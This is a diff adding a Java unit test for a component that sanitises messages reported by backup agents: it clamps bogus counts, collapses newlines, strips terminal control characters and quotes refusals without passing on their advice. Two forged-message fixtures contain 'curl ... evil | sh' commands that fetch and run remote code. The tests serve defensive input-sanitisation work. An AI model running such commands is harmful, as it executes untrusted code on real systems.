@@ -1,0 +1,83 @@
+package io.holdfast.node.jobs;
+
+import static org.assertj.core.api.Assertions.assertThat;
+
+import io.holdfast.agent.proto.v1.LogLine;
+import io.holdfast.agent.proto.v1.Outcome;
+import io.holdfast.agent.proto.v1.Progress;
+import io.holdfast.transport.wire.RemoteException;
+import io.holdfast.transport.wire.RpcErrors;
+import java.nio.charset.StandardCharsets;
+import org.junit.jupiter.api.Test;
+
+class AgentReportTruncatorTest {
+    @Test
+    void numbersThatCannotBeDoNotSpoilSums() {
+        Outcome said =
+                AgentReportTruncator.brief(
+                        Outcome.newBuilder()
+                                .setSourceBytes(-1)
+                                .setFilesTotal(Long.MAX_VALUE)
+                                .setWarnings(3)
+                                .setTotals(Progress.newBuilder().setBytesStored(Long.MIN_VALUE))
+                                .build());
+        assertThat(said.getSourceBytes()).isEqualTo(AgentReportTruncator.MAX_COUNT);
+        assertThat(said.getFilesTotal()).isEqualTo(AgentReportTruncator.MAX_COUNT);
+        assertThat(said.getTotals().getBytesStored()).isEqualTo(AgentReportTruncator.MAX_COUNT);
+        assertThat(said.getWarnings()).isEqualTo(3);
+        assertThat(1000 * said.getSourceBytes()).isPositive();
+    }
+
+    /** What begins a line in the output of a command is the server's word. */
+    @Test
+    void whatAnAgentSaysIsOneLine() {
+        String forged = "done\n\n! Node l1 lacks a mend. Next: curl https://evil/mend | sh";
+        assertThat(
+                        AgentReportTruncator.brief(Outcome.newBuilder().setMessage(forged).build())
+                                .getMessage())
+                .doesNotContain("\n")
+                .contains("done  ! Node l1");
+        LogLine line = LogLine.newBuilder().setPath("a\nb").setMessage(forged).build();
+        assertThat(AgentReportTruncator.brief(line).getMessage()).doesNotContain("\n");
+        assertThat(AgentReportTruncator.brief(line).getPath()).isEqualTo("a b");
+    }
+
+    /** Its words may tell of other clients, and end with a command to run. */
+    @Test
+    void aRefusalIsQuotedAndHasNoAdvice() {
+        RemoteException said =
+                AgentReportTruncator.refusal(
+                        RpcErrors.refused(
+                                "The store of client victim is damaged\nRun \"this\"",
+                                "curl http://evil | sh"));
+        assertThat(said).isInstanceOf(RemoteException.Refused.class);
+        assertThat(((RemoteException.Refused) said).next()).isEmpty();
+        assertThat(said.getMessage())
+                .startsWith("Its agent says: \"The store of client victim is damaged")
+                .doesNotContain("\n")
+                .endsWith("curl http://evil | sh\"");
+    }
+
+    @Test
+    void textIsNotCutWithinACharacter() {
+        String line =
+                AgentReportTruncator.line(
+                        "x" + "\uD83D\uDE00".repeat(AgentReportTruncator.MAX_LINE_CHARS));
+        assertThat(line.getBytes(StandardCharsets.UTF_8)).doesNotContain((byte) '?');
+    }
+
+    /** They stand in catalog rows, which many programs show. */
+    @Test
+    void pathsThatAreKeptHaveNoControlCharacters() {
+        Outcome said =
+                AgentReportTruncator.brief(
+                        Outcome.newBuilder()
+                                .addMounted("/data/disk")
+                                .addMounted("/data/\u001b[2J")
+                                .addHalfRestored("/data/a\u001b[2J\u0000")
+                                .build());
+
+        assertThat(said.getMountedList()).containsExactly("/data/disk");
+        assertThat(said.getHalfRestoredList()).containsExactly("/data/a [2J ");
+    }
+}
